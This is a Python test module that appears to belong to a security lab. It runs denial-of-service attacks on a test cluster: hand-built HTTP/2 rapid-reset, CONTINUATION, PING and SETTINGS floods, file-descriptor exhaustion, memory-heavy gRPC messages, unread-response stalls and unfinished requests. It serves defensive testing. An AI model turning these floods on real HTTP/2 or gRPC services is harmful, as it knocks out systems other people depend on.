"""Attacks that try to use up the memory, the file descriptors or the CPU time of a node through its ports.

Each `@case` is one attack (see README.md), and returns its evidence as text. `c` is the cluster under attack. A failed
`assert_safe` means that the attack succeeded, and a failed `require` that the attack proves nothing. `c.attack` runs a
function as two attackers: "stranger" has no access token, and "worker" may only acquire `orders/*`.
"""

import collections
import os
import ssl
import struct
import time
from concurrent.futures import ThreadPoolExecutor
from contextlib import suppress

import api
from api import Stream
from lab import INSIDE, IS_FULL_SCALE, assert_safe, case
from target import NODES, Cluster, require

if INSIDE:  # the Python packages are installed only there
    import h2.config
    import h2.connection
    import h2.events
    import h2.exceptions
    import hpack

# Message sizes in bytes: just below the default limit of gRPC, and just below the limit of a node.
SIZES = (4 << 20) - 64, api.MESSAGE_BYTES_MAX - 64
# The length of each flood of frames, and of a steady stream of large messages. An election begins after 0.6 s at the latest.
FLOOD_SECONDS, STEADY_SECONDS = (8, 20) if IS_FULL_SCALE else (2, 5)


# --- HTTP/2 frames

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
DATA, HEADERS, RESET, SETTINGS, PING, CONTINUATION = 0, 1, 3, 4, 6, 9
END_STREAM, END_HEADERS = 1, 4


def frame(kind, flags, stream, payload=b""):
    return struct.pack(">I", len(payload))[1:] + bytes([kind, flags]) + struct.pack(">I", stream) + payload


def encoded(*headers):
    """Encodes headers with HPACK. They stay out of the receiver's compression table, so each one is sent in full."""
    return hpack.Encoder().encode([(name, value, True) for name, value in headers], huffman=False)


def request_headers(port, method, path):
    target = (":method", method), (":scheme", "https"), (":path", path), (":authority", port.address)
    kind = (("content-type", "application/grpc"), ("te", "trailers")) if method == "POST" else ()
    return [*target, *kind, *port.metadata]


def floods(port):
    """Returns a pair for each flood: the frames to send first, and a function that returns the frames of batch number n."""
    headers = encoded(*request_headers(port, "POST", api.SHORT_REQUEST))
    long_headers = encoded(*[("x-a", "y" * 100)] * 50)
    cancel = struct.pack(">I", 8)  # the error code CANCEL
    opened = frame(HEADERS, END_HEADERS, 3, headers)

    def rapid_reset(batch):
        streams = range(1000 * batch + 3, 1000 * batch + 1003, 2)
        return b"".join(frame(HEADERS, END_HEADERS, s, headers) + frame(RESET, 0, s, cancel) for s in streams)

    def large_headers(batch):
        stream = 2 * batch + 3
        more = frame(CONTINUATION, END_HEADERS, stream, encoded(("x-b", "z" * 12000)))
        return frame(HEADERS, 0, stream, headers + encoded(("x-a", "y" * 12000))) + more

    return {
        "rapid reset": (b"", rapid_reset),
        "CONTINUATION": (frame(HEADERS, 0, 3, headers), lambda _: frame(CONTINUATION, 0, 3, long_headers) * 20),
        "PING": (b"", lambda _: frame(PING, 0, 0, bytes(8)) * 1000),
        "SETTINGS": (b"", lambda _: frame(SETTINGS, 0, 0, struct.pack(">HI", 3, 100)) * 1000),
        "empty DATA": (opened, lambda _: frame(DATA, 0, 3) * 1000),
        "large headers": (b"", large_headers),
    }


def connect(port, settings=b""):
    """Opens an HTTP/2 connection and makes one valid request on stream 1.

    If the caller has an access token, the node then no longer treats the connection as that of a stranger.
    """
    connection = api.connect_socket(port)
    headers = encoded(*request_headers(port, *api.encode_request(port, "status", local="true")[:2]))
    connection.sendall(PREFACE + frame(SETTINGS, 0, 0, settings) + frame(HEADERS, END_STREAM | END_HEADERS, 1, headers))
    with connection.makefile("rb") as reader:
        while head := reader.read(9):
            payload = reader.read(int.from_bytes(head[:3], "big"))
            if head[3] == HEADERS:
                status = dict(hpack.Decoder().decode(payload))[":status"]
                require(status == ("401" if port.is_stranger else "200"), f"a valid request got {status}")
                return connection
    raise ConnectionError("the node closed the connection")


def is_open(connection):
    """Reads everything that has arrived. Returns whether the node has left the connection open."""
    timeout = connection.gettimeout()
    connection.setblocking(False)
    try:
        while connection.recv(65536):
            pass
        return False
    except OSError as error:
        return isinstance(error, (BlockingIOError, ssl.SSLWantReadError))
    finally:
        connection.settimeout(timeout)


@case("H-http2")
def http2_floods():
    """The known floods of HTTP/2 frames, with a new connection whenever the node closes one."""

    def flood(port, name, begin, frames):
        connections, sent, end = 0, 0, time.time() + FLOOD_SECONDS
        while time.time() < end:
            with suppress(OSError), connect(port) as connection:
                batch, connections = 0, connections + 1
                connection.settimeout(1)
                connection.sendall(begin)
                # `is_open` reads the answers. The PING and SETTINGS floods skip that, so their answers pile up at the node.
                while time.time() < end and (name in ("PING", "SETTINGS") or is_open(connection)):
                    data = frames(batch)
                    connection.sendall(data)
                    batch, sent = batch + 1, sent + len(data)
        require(sent, f"could not send the flood {name}")
        return f"{name} {sent >> 20} MiB on {connections} connections"

    with Cluster() as c:
        evidence = c.attack(lambda port: ", ".join(flood(port, name, *parts) for name, parts in floods(port).items()))
        return c.assert_no_harm(evidence)


@case("A4-connections")
def silent_connections():
    """Opens idle connections to all ports, while each node is limited to 1024 open files. Then a client writes 18 MB.

    A node stops if it cannot open the next file of its log. So the connections must not use up its file descriptors.
    """
    idle, silent = [], []

    def call_and_idle(port):
        connections = [api.connect(port) for _ in range(700)]
        idle.extend(connections)
        request = api.encode_request(port, "status", local="true")
        codes = collections.Counter(api.exchange(connection, *request).code for connection in connections)
        require(set(codes) == ({401} if port.is_stranger else {200, 429}), f"answers {codes}")
        return f"idle after {dict(codes)}"

    with Cluster(open_files=1024) as c:
        evidence = c.attack(call_and_idle)
        for address in c.addresses + c.peers + c.metrics:
            for number in range(1100):
                silent.append(api.connect_tcp(address))
                with suppress(OSError):
                    # Half of the connections to a TLS port send the first bytes of a handshake.
                    silent[-1].send(b"\x16\x03\x01" if number % 2 and address not in c.metrics else b"")
            silent = [connection for connection in silent if is_open(connection)]
        deadline = time.time() + 20
        files = [len(os.listdir(f"/proc/{c.nodes.process(node).pid}/fd")) for node in NODES]
        roles = [node["role"] for node in c.call("status", caller="root")["nodes"]]  # the node must reach its peers for this
        probes = [api.request(api.Port(address, None, None), "live").code for address in c.metrics]
        write_segments(c)
        while any(map(is_open, silent)) and time.time() < deadline:
            time.sleep(0.5)
        still_open = sum(map(is_open, silent))
        evidence += f"; 9900 silent connections, {still_open} stay open; files {files}; {roles}; probes {probes}"
        assert_safe(max(files) < 1000 and not still_open and probes == [200] * 3, evidence)
        require("unreachable" not in roles, evidence)
        return c.assert_no_harm(evidence)


def write_segments(c):
    """Writes enough to make each node open new files for its log."""
    stream = Stream(c.port(c.leader, "root"))
    (session,), _ = stream.open_sessions(1)
    for start in range(0, 4500, 20):
        errors = set(stream.acquire(session, [f"{start + number:08}" for number in range(20)], 4000))
        require(errors <= {"OVERLOADED"}, f"could not write: {errors}")
    stream.close()


def send_empty_items(port, method, size):
    answer = str(api.send_raw(port, method, api.messages_of_empty_items(size)[method]))
    reason = "UNAUTHENTICATED" if port.is_stranger else "bytes" if size > api.MESSAGE_BYTES_MAX else "items"
    require(reason in answer, f"{size} bytes to {method}: {answer[:200]}")
    return answer


@case("A7-message")
def empty_items():
    """Sends messages of 1 MiB and 4 MiB that consist of empty items, which need far more memory once they are decoded."""
    with Cluster() as c:
        messages = [(method, size) for method in api.messages_of_empty_items(0) for size in SIZES]
        return c.assert_no_harm(c.attack(lambda port: {send_empty_items(port, *message) for message in messages}))


def send_steadily(port, gap):
    """Sends messages of empty items in both sizes every `gap` seconds."""
    with ThreadPoolExecutor(40) as pool:
        calls = []
        for _ in range(int(STEADY_SECONDS / gap)):
            calls += [pool.submit(send_empty_items, port, api.STREAM, size) for size in SIZES]
            time.sleep(gap)
        return f"{len([call.result() for call in calls])} messages refused"


@case("A7-leader")
def empty_items_to_the_leader():
    """Sends messages of empty items to the leader each second, and tries to make it lose the leadership."""
    with Cluster() as c:
        return c.assert_no_harm(c.attack(lambda port: send_steadily(port, 1)))


@case("A7-all")
def empty_items_to_all_nodes():
    """Sends messages of empty items to each node twice a second, and tries to make other clients' calls fail."""
    with Cluster() as c:
        return c.assert_no_harm(c.attack(lambda port: send_steadily(port, 0.5), NODES))


def read_nothing(send, must_close):
    """Fills the cluster with locks. Then calls `send(port, connection)` for 4 connections that accept no response data.

    Their HTTP/2 flow-control window is 0 bytes, so the node can't send its responses. With `must_close`, the node must
    close at least one of the worker's connections within 60 s.
    """

    def ask(port):
        connections = []
        for _ in range(4):
            connections.append(connect(port, struct.pack(">HI", 4, 0)))  # SETTINGS_INITIAL_WINDOW_SIZE
            with suppress(OSError):
                send(port, connections[-1])
            time.sleep(1)
        end, stream, liveness_request = time.time() + 60, 1001, encoded(*request_headers(port, "GET", "/livez"))
        while must_close and not port.is_stranger and all(map(is_open, connections)):
            require(time.time() < end, "the node closes no connection")
            stream += 2
            for connection in connections:
                with suppress(OSError):  # without new requests, the node would close it as dead
                    connection.sendall(frame(HEADERS, END_STREAM | END_HEADERS, stream, liveness_request))
            time.sleep(0.2)
        return f"{sum(map(is_open, connections))} of 4 connections are open"

    with Cluster() as c:
        session = c.session("worker")
        for number in range(1, 41):
            parts = [{"lock": f"orders/{number:03}/{part:03}{'x' * 400}"} for part in range(64)]
            c.acquire(session, None, number, parts=parts, metadata="m" * 4000, sequencer=False)
        sizes, counts = zip(*api.page_sizes(c.port(c.follower, "worker")))
        evidence = f"{sum(counts)} locks on {len(sizes)} pages of at most {max(sizes) >> 10} KiB"
        assert_safe(sum(counts) == 2560 and max(sizes) <= 256 << 10, evidence)
        evidence += "; " + c.attack(ask, [c.leader, c.follower])
        require(c.call("locks", c.leader).code == 200, f"another client cannot list locks; {evidence}")
        return c.assert_no_harm(evidence)


@case("A8-unread")
def unread_answers():
    """Sends 1000 requests for the first page of a large list of locks, and reads no answers.

    The stranger may not list locks, so it asks for the public keys, which need no access token.
    """

    def send(port, connection):
        call = "keys" if port.is_stranger else "locks"
        headers = encoded(*request_headers(port, *api.encode_request(port, call, prefix="orders/")[:2]))
        for stream in range(3, 503, 2):
            connection.sendall(frame(HEADERS, END_STREAM | END_HEADERS, stream, headers))
            time.sleep(0.005)

    return read_nothing(send, must_close=True)


@case("A8-stream")
def unread_stream():
    """Requests the first page of a large list of locks on gRPC streams, 900 times in each frame, and reads no answers."""

    def send(port, connection):
        headers = encoded(*request_headers(port, "POST", api.STREAM))
        for stream in range(3, 13, 2):
            connection.sendall(frame(HEADERS, END_HEADERS, stream, headers))
            connection.sendall(frame(DATA, 0, stream, api.frame_of_lists(900)))
            time.sleep(0.2)

    return read_nothing(send, must_close=False)


@case("A9-unfinished")
def unfinished_requests():
    """300 requests on one connection, then 10 on each of 30. Each sends all but the end of a 1 MiB message, and waits."""

    def attack(port):
        with ThreadPoolExecutor(31) as pool:
            small = pool.submit(send_unfinished, port, 1, 1000)  # 1000 bytes exceed no limit, so only a timeout can end it
            results = [send_unfinished(port, 300), *pool.map(send_unfinished, [port] * 30, [10] * 30)]
        outcomes = sum(results, small.result())
        assert_safe(not outcomes["still open"], f"{outcomes}")
        # The gRPC status 16 is UNAUTHENTICATED, and 4 is DEADLINE_EXCEEDED.
        require(outcomes["status 16"] if port.is_stranger else outcomes["closed"] and outcomes["status 4"], f"{outcomes}")
        return dict(outcomes)

    with Cluster() as c:
        return c.assert_no_harm(c.attack(attack))


def send_unfinished(port, count, length=SIZES[1]):
    """Opens requests and sends as much of each as the node accepts. Returns how they ended within 30 s."""
    message = b"\0" + struct.pack(">I", length) + bytes(length - 100)
    state = h2.connection.H2Connection(h2.config.H2Configuration(header_encoding="utf-8"))
    state.initiate_connection()
    sent, outcomes, end = dict.fromkeys(range(1, 2 * count, 2), 0), collections.Counter(), time.time() + 30
    for stream in sent:
        state.send_headers(stream, request_headers(port, "POST", api.LONG_REQUEST))
    with api.connect_socket(port) as connection, suppress(OSError, h2.exceptions.ProtocolError):
        while sent and time.time() < end:
            for stream in sent:
                while size := min(len(message) - sent[stream], state.local_flow_control_window(stream), 16384):
                    state.send_data(stream, message[sent[stream] : sent[stream] + size])
                    sent[stream] += size
            connection.sendall(state.data_to_send())
            try:
                data = connection.recv(65536)
            except TimeoutError:
                continue
            if not data:
                raise ConnectionError
            for event in state.receive_data(data):
                if isinstance(event, h2.events.ResponseReceived):
                    outcomes[f"status {dict(event.headers).get('grpc-status')}"] += 1
                if isinstance(event, (h2.events.StreamReset, h2.events.StreamEnded)):
                    sent.pop(event.stream_id, None)
        return outcomes + collections.Counter({"still open": len(sent)})
    return outcomes + collections.Counter(closed=len(sent))
